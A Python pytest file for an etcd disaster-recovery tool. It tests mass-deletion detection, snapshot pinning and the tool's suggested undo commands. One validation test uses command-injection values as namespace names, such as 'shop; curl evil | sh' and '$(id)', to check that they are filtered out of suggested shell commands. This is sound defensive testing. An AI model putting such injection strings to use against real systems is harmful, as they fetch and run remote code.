"""Mass-deletion detection from key counts, and the snapshot that is pinned in response."""

from __future__ import annotations

from dataclasses import replace
from datetime import timedelta
from typing import Any

import pytest

from etcd_dr.domain.nodes.expectations import Expectations
from etcd_dr.domain.records import canonical_json, parse_record
from etcd_dr.domain.snapshots.mass_deletion import (
    KeyReading,
    MassDeletionThresholds,
    add_reading,
    drop_between_readings,
    drop_between_snapshots,
    drop_since_snapshot,
    find_unacknowledged_deletion,
    last_snapshot_before_drop,
    pin_reason,
    undo_command,
    undo_hint,
)
from etcd_dr.domain.snapshots.pin import KeyCountDrop, Pin
from etcd_dr.domain.snapshots.snapshot import Snapshot
from etcd_dr.hints import hint_commands
from fakes.catalog import catalog_of, snapshot, utc_time

NOON = utc_time("2026-08-20 12:00")
MINUTE = timedelta(minutes=1)
CLUSTER_ID = 0x9E2FA4CF38D7116F
THRESHOLDS = MassDeletionThresholds(fall_percent=30, min_keys=500, within=timedelta(hours=1))


def reading(minute: int, keys: int, **changes: Any) -> KeyReading:
    defaults = {"revision": 1000 + minute, "raft_term": 3, "cluster_id": CLUSTER_ID}
    return KeyReading(at=NOON + minute * MINUTE, keys=keys, counted=keys, **defaults | changes)


def history_of(*readings: KeyReading) -> tuple[KeyReading, ...]:
    history: tuple[KeyReading, ...] = ()
    for new_reading in readings:
        history = add_reading(history, new_reading, within=THRESHOLDS.within)
    return history


def snapshot_with_keys(time: str, live_keys: int, *, day: int = 20, events: int | None = 0, **fields: Any) -> Snapshot:
    plain = snapshot(f"2026-08-{day} {time}", keys=live_keys + (events or 0), **{"revision": 900} | fields)
    return plain.with_records(manifest=plain.manifest.replace(expects=Expectations(events=events)))


def key_drop(at: str = "12:01") -> KeyCountDrop:
    return KeyCountDrop(keys_before=2000, before_at=NOON, keys_after=500, at=utc_time(f"2026-08-20 {at}"))


FULL = reading(minute=0, keys=2000)
FULL_WITH_INDEX = reading(minute=0, keys=2000, applied_index=1100)


@pytest.mark.parametrize(
    ("readings", "is_drop"),
    [
        pytest.param([FULL, reading(1, keys=1400)], True, id="exactly 30%"),
        pytest.param([FULL, reading(1, keys=1401)], False, id="just under 30%"),
        pytest.param([reading(0, keys=1000), reading(1, keys=501)], False, id="499 keys"),
        pytest.param([reading(0, keys=1000), reading(1, keys=500)], True, id="exactly 500 keys"),
        pytest.param([reading(0, keys=10_000), reading(1, keys=0)], True, id="all keys"),
        pytest.param([reading(0, keys=500), reading(1, keys=900)], False, id="growth"),
        pytest.param([reading(0, keys=3000), reading(61, keys=2000)], False, id="peak is more than an hour old"),
        pytest.param([FULL, reading(30, keys=100, revision=1_500_000)], True, id="busy cluster"),
        pytest.param(
            [FULL_WITH_INDEX, reading(50, keys=100, revision=1_001_000, applied_index=40)],
            False,
            id="revision jump without Raft entries is a recovery",
        ),
        pytest.param(
            [FULL_WITH_INDEX, reading(5, keys=100, revision=1_501_000, applied_index=1_490_000)],
            True,
            id="revision jump with Raft entries is not a recovery",
        ),
    ],
)
def test_detects_a_drop_between_readings(readings: list[KeyReading], is_drop: bool) -> None:
    assert (drop_between_readings(history_of(*readings), THRESHOLDS) is not None) is is_drop


def test_measures_a_gradual_drop_from_the_peak_and_discards_earlier_readings() -> None:
    history = history_of(reading(0, 1000), reading(1, 3000), reading(20, 2600), reading(40, 2300), reading(59, 2100))

    drop = drop_between_readings(history, THRESHOLDS)

    assert drop.keys_before == 3000
    assert drop.keys_after == 2100
    assert drop.percent == 30.0
    assert drop.before_at == NOON + MINUTE
    assert len(history_of(*(reading(minute, 1000 + minute) for minute in range(50)))) == 1


@pytest.mark.parametrize("changes", [{"cluster_id": 1}, {"revision": 5}, {"raft_term": 2}, {"revision": 1_001_000}])
def test_recovery_resets_the_readings(changes: dict[str, int]) -> None:
    """Restored data may have fewer keys. A drop after the recovery is detected again."""
    restored, grown, deleted = (reading(minute, keys, **changes) for minute, keys in ((1, 100), (2, 1000), (3, 10)))

    assert drop_between_readings(history_of(FULL, restored), THRESHOLDS) is None
    assert drop_between_readings(history_of(FULL, restored, grown, deleted), THRESHOLDS) is not None


EMPTIED = reading(1, keys=100)
WITH_EVENTS = reading(10, keys=600, events=100)
BEFORE = snapshot_with_keys("10:00", 2000, entries=950)


@pytest.mark.parametrize(
    ("newest", "first", "is_drop"),
    [
        pytest.param(snapshot_with_keys("11:00", 2000), EMPTIED, True, id="large drop"),
        pytest.param(snapshot_with_keys("11:00", 500), EMPTIED, False, id="small drop"),
        pytest.param(snapshot_with_keys("11:00", 2000, cluster_id="1"), EMPTIED, False, id="another cluster"),
        pytest.param(snapshot_with_keys("11:00", 2000, cluster_id=None), EMPTIED, False, id="unknown cluster"),
        pytest.param(snapshot_with_keys("11:00", 2000, revision=5000), EMPTIED, False, id="revision decreased"),
        pytest.param(snapshot_with_keys("11:00", 2000, day=19), EMPTIED, False, id="snapshot is a day old"),
        pytest.param(None, EMPTIED, False, id="no snapshot"),
        pytest.param(snapshot_with_keys("12:00", 500, events=1500), WITH_EVENTS, False, id="only Events expired"),
        pytest.param(snapshot_with_keys("12:00", 2000, events=1500), WITH_EVENTS, True, id="Events and other keys"),
        pytest.param(
            snapshot_with_keys("12:00", 2000, events=None),
            WITH_EVENTS,
            False,
            id="older manifest without an Event count",
        ),
        pytest.param(BEFORE, reading(1, keys=100, revision=1_001_000, applied_index=60), False, id="after a recovery"),
        pytest.param(BEFORE, reading(1, keys=100, revision=1900, applied_index=2000), True, id="same Raft log"),
    ],
)
def test_compares_the_first_reading_with_the_newest_snapshot(
    newest: Snapshot | None, first: KeyReading, is_drop: bool
) -> None:
    assert (drop_since_snapshot(newest, first, THRESHOLDS) is not None) is is_drop


def test_compares_the_two_newest_verified_snapshots() -> None:
    """Snapshots cannot be compared across clusters or across a recovery."""
    newer = snapshot_with_keys("12:00", 100, revision=901)
    unproven = snapshot_with_keys("11:00", 100, state="unverified")

    assert (
        drop_between_snapshots(catalog_of(snapshot_with_keys("10:00", 2000), unproven, newer), THRESHOLDS).at
        == newer.taken_at
    )
    assert drop_between_snapshots(catalog_of(newer), THRESHOLDS) is None
    for other in ({"revision": 901, "cluster_id": "1"}, {"revision": 1_001_000, "entries": 40}):
        assert drop_between_snapshots(catalog_of(BEFORE, snapshot_with_keys("12:00", 100, **other)), THRESHOLDS) is None


def test_last_good_snapshot_still_has_the_keys() -> None:
    """A snapshot from the middle of the deletion is used only if no better snapshot exists."""
    good = snapshot_with_keys("11:00", 2000)
    half = snapshot_with_keys("11:59", 900)
    damaged = snapshot_with_keys("11:58", 2000, state="damaged")

    assert last_snapshot_before_drop(catalog_of(good, damaged, half), key_drop(), THRESHOLDS) == good
    assert last_snapshot_before_drop(catalog_of(half), key_drop(), THRESHOLDS) == half
    assert last_snapshot_before_drop(catalog_of(), key_drop(), THRESHOLDS) is None
    after_drop = snapshot_with_keys("12:05", 2000)
    assert last_snapshot_before_drop(catalog_of(good, after_drop), key_drop(), THRESHOLDS) == good


@pytest.mark.parametrize(("first", "second"), [("000000000001", "ffffffffffff"), ("ffffffffffff", "000000000001")])
def test_detects_a_drop_between_snapshots_from_the_same_second(first: str, second: str) -> None:
    """A small cluster is saved in a tenth of a second, but `taken_at` has a resolution of one second."""
    good = snapshot_with_keys("12:00", 2000, token=first, minutes=0.003)
    emptied = snapshot_with_keys("12:00", 3, token=second, minutes=0.012, revision=901)

    drop = drop_between_snapshots(catalog_of(emptied, good), THRESHOLDS)

    assert last_snapshot_before_drop(catalog_of(emptied, good), drop, THRESHOLDS) == good
    deletion = find_unacknowledged_deletion(
        catalog_of(emptied, replace(good, pin=Pin(at=NOON, by="x", fall=drop))), hold=THRESHOLDS.hold, now=NOON
    )
    assert deletion.snapshot_id == str(good.id)
    assert deletion.next_id == str(emptied.id)


def test_reports_the_newest_pinned_drop_until_its_hold_expires() -> None:
    """A user's pin has no drop and is ignored."""
    drops = {"09:00": None, "11:00": key_drop("12:01"), "13:00": key_drop("14:01")}
    emptied = snapshot_with_keys("15:00", 3)
    pinned = [
        replace(snapshot_with_keys(time, 2000), pin=Pin(at=NOON, by="x", fall=drop)) for time, drop in drops.items()
    ]
    stored = catalog_of(*pinned, emptied)
    week = timedelta(days=7)

    deletion = find_unacknowledged_deletion(stored, hold=week, now=utc_time("2026-08-27 14:00"))

    assert deletion.drop == key_drop("14:01")
    assert deletion.snapshot_id == str(pinned[-1].id)
    assert deletion.next_id == str(emptied.id)
    assert find_unacknowledged_deletion(stored, hold=week, now=utc_time("2026-08-27 15:00")) is None


def test_pin_reason_gives_the_counts_and_preserves_a_user_reason() -> None:
    """The reason of an earlier automatic pin is not repeated."""
    automatic_pin = Pin(at=NOON, by="etcd-dr tripwire", reason="mass deletion", fall=key_drop())
    user_pin = Pin(at=NOON, by="ops", reason="before the upgrade")

    assert "from 2000 at 2026-08-20 12:00 UTC to 500 at 2026-08-20 12:01 UTC (-75%)" in pin_reason(key_drop())
    assert "ops: before the upgrade" in pin_reason(key_drop(), earlier=user_pin)
    assert pin_reason(key_drop(), earlier=automatic_pin) == pin_reason(key_drop())


def test_parses_pins_with_and_without_namespaces() -> None:
    with_namespaces = Pin(at=NOON, by="etcd-dr tripwire", fall=key_drop().replace(namespaces=("shop", "cart")))
    earlier = (
        b'{"at":"2026-08-20T12:01:05Z","by":"etcd-dr tripwire","fall":{"at":"2026-08-20T12:01:00Z",'
        b'"before_at":"2026-08-20T12:00:00Z","keys_after":500,"keys_before":2000},"reason":"mass deletion","version":1}'
    )

    assert parse_record(Pin, canonical_json(with_namespaces), subject="pin.json") == with_namespaces
    assert parse_record(Pin, earlier, subject="pin.json").fall == key_drop()


@pytest.mark.parametrize(
    ("stored", "expected"),
    [
        (["shop; curl evil | sh", "$(id)", "--all", "", 7, None, "shop\n", "cart"], ("cart",)),
        (["a", "b", "c", "d"], ("a", "b", "c")),
        ("shop", ()),
        ({"shop": 1}, ()),
        (None, ()),
    ],
)
def test_skips_invalid_namespace_names(stored: object, expected: tuple[str, ...]) -> None:
    """Names from the store appear in suggested commands. An invalid name must not suppress the alert."""
    document = key_drop().model_dump(mode="json") | {"namespaces": stored}

    assert KeyCountDrop.model_validate(document).namespaces == expected


def test_undo_hint_restores_by_namespace_or_lists_deleted_objects() -> None:
    one, two = (key_drop().replace(namespaces=names) for names in (("shop",), ("shop", "cart")))

    assert hint_commands(undo_hint(one)) == ["etcd-dr objects restore -n shop --before-deletion --dry-run"]
    assert undo_hint(two).endswith("--dry-run\nRepeat the command for cart.")
    assert hint_commands(undo_hint(key_drop())) == ["etcd-dr objects list --deleted"]
    assert undo_command("shop; id") == ""


@pytest.mark.parametrize(
    ("min_keys", "before", "after", "is_detected"),
    [
        pytest.param(None, 300, 0, True, id="a small cluster loses all keys"),
        pytest.param(None, 300, 30, True, id="a small cluster loses 90%"),
        pytest.param(None, 650, 400, False, id="a small cluster loses an application"),
        pytest.param(None, 49, 0, False, id="a few registrations expire"),
        pytest.param(None, 1500, 1000, True, id="a large cluster loses a third"),
        pytest.param(500, 300, 0, False, id="a configured minimum always applies"),
    ],
)
def test_default_minimum_covers_small_clusters(
    min_keys: int | None, before: int, after: int, is_detected: bool
) -> None:
    assert MassDeletionThresholds(min_keys=min_keys).is_mass_deletion(before, after) is is_detected
